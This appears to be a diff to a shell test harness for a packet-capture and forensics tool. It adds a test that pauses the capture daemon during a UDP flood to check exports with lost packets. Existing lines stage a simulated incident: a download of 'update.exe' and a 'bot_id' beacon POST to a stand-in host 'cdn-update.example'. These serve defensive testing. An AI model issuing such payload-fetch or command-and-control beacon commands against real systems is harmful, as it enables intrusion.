@@ -61,7 +61,20 @@ play_incident() {
   in_office desk busybox nslookup -type=a cdn-update.example "$FILES" >/dev/null
   "${curl[@]}" http://cdn-update.example/update.exe
   "${curl[@]}" -d 'bot_id=7&os=linux' http://cdn-update.example/gate.php
+  play_indicators
   ask_hostile_name
+}
+
+# A signed file of a period in which the capture daemon stood still, while more arrived than its ring holds.
+export_with_losses() {
+  local daemon
+  daemon=$(pgrep --parent "$(pid_of trawl)" --exact trawl-captured)
+  kill -STOP "$daemon"
+  head -c 200M /dev/zero | in_office desk socat -u -b 1400 - "UDP-SENDTO:$FILES:4447" || true
+  kill -CONT "$daemon"
+  sleep 3
+  # It exits with 4 because the file lacks packets.
+  "$BINARIES/trawl-standalone" export -o "$S/sensor" --filter 'udp port 4447' --since 1m || [ $? = 4 ]
 }
 
 start_office
@@ -90,5 +103,7 @@ for subject; do
   echo "the investigation on a $subject"
   export SEARCHED SUBJECT
   run_tests investigation.test.js || status=$?
+  [ "$subject" != machine ] || export_with_losses
+  run_tests indicators.test.js || status=$?
 done
 [ "$status" = 0 ]
